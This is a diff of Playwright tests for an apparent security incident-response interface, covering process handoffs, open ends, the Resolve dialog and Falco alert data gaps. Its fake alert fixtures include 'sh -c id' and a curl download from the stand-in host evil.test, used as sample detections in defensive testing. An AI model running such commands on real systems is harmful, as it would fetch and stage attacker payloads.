@@ -388,11 +388,64 @@ test("explains an expired overflow incident", async () => {
   await page.unrouteAll();
 });
 
+test("the page and the Resolve dialog report handoffs and open ends, and spare the server", async () => {
+  const hostname = "db-8";
+  const process = {
+    hostname,
+    user: "postgres",
+    started_at: new Date().toISOString(),
+    sockets: [],
+    targets: ["process"],
+  };
+  await send(makeAlert(hostname, {}, "Database shell", "sh -c id"));
+  await page.route("**/processes", async (route) => {
+    const json = {
+      ...(await (await route.fetch()).json()),
+      status: "running",
+      summary: "It is still running.",
+      processes: [
+        {
+          ...process,
+          id: "7-1",
+          pid: 7,
+          command: "walsync",
+          relation: "handoff",
+          handoff: "started by at",
+        },
+        { ...process, id: "2-1", pid: 2, command: "postmaster", relation: "server" },
+      ],
+      open_ends: [{ hostname, kind: "pending_job", description: "refresh.timer" }],
+      response: [{ hostname, enabled: true, actions: ["kill"], targets: [], active: [] }],
+    };
+    await route.fulfill({ json });
+  });
+  await openIncidentOn(hostname);
+
+  await page.locator(".running li", { hasText: /walsync.*started by at/ }).waitFor();
+  await page.locator(".open-ends").getByText("refresh.timer").waitFor();
+  await page.getByText("Entry point: postmaster").click();
+  expect(await page.getByRole("button", { name: /^Kill PID/ }).count()).toBe(1);
+  await checkAccessibility(page, "incident-lineage");
+
+  await page.getByRole("button", { name: "Resolve" }).click();
+  await page
+    .getByRole("dialog")
+    .getByText(/1 process is still running.*walsync.*refresh.timer/)
+    .waitFor();
+  await page.keyboard.press("Escape");
+
+  await page.route("**/processes", (route) => route.fulfill({ status: 500, json: {} }));
+  await page.getByRole("button", { name: "Check again" }).click();
+  await page.getByText("It may still be running.").waitFor();
+  await page.unrouteAll();
+});
+
 test("a Falco incident shows its data gaps and supports indicator search", async () => {
   await send(makeAlert("falco-1", {}, "Download", "curl -o /tmp/x http://evil.test/x"));
   await openIncidentOn("falco-1");
   await page.getByText("No additional activity is available for Falco alerts").waitFor();
   await page.getByText("Couldn't check falco-1: its alerts come from Falco").waitFor();
+  await page.locator(".lead", { hasText: /falco-1.*It may still be running/ }).waitFor();
 
   // This cluster has no agents, so the result must show that no hosts were searched.
   const indicator = page.locator(".indicators dd", { hasText: "http://evil.test/x" });
